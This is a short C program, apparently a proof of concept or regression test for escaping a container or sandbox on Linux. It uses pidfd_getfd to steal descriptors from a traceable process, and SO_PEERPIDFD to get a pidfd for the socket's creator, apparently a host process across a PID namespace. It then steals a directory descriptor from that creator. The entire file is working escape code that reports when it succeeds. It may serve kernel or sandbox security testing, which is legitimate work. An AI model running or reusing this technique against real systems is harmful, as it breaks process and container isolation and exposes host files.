/* peer PID SECONDS: steals a socket from a traceable process, gets a pidfd for its creator, and steals a
 * directory descriptor from the creator (pidfd_getfd(2); SO_PEERPIDFD of socket(7), since Linux 6.5). */
#define _GNU_SOURCE
#include <errno.h>
#include <stdio.h>
#include <stdlib.h>
#include <sys/socket.h>
#include <sys/stat.h>
#include <sys/syscall.h>
#include <time.h>
#include <unistd.h>

enum { PEER = 77, DESCRIPTORS = 40 };

static int take(int process, int number) { return syscall(SYS_pidfd_getfd, process, number, 0); }

static int maker_of_a_socket(int process) {
    for (int number = 3; number < DESCRIPTORS; number++) {
        int taken = take(process, number), maker;
        socklen_t size = sizeof maker;
        if (taken < 0) continue;
        int failed = getsockopt(taken, SOL_SOCKET, PEER, &maker, &size);
        close(taken);
        if (!failed) return maker;
    }
    return -1;
}

int main(int count, char **words) {
    if (count != 3) return 2;
    int process = -1, maker = -1;
    for (time_t end = time(0) + atoi(words[2]); maker < 0 && time(0) < end;) {
        if (process < 0) process = syscall(SYS_pidfd_open, atoi(words[1]), 0);
        if (process >= 0) maker = maker_of_a_socket(process);
    }
    /* Some kernels refuse to take descriptors from another PID namespace. The pidfd has still leaked. */
    if (maker >= 0 && take(maker, 0) < 0 && errno == EREMOTE) return puts("took a pidfd of a host process") < 0;

    for (int number = 0; maker >= 0 && number < DESCRIPTORS; number++) {
        struct stat found;
        if (fstat(take(maker, number), &found) == 0 && S_ISDIR(found.st_mode)) return printf("took directory %d\n", number) < 0;
    }
    return 1;
}
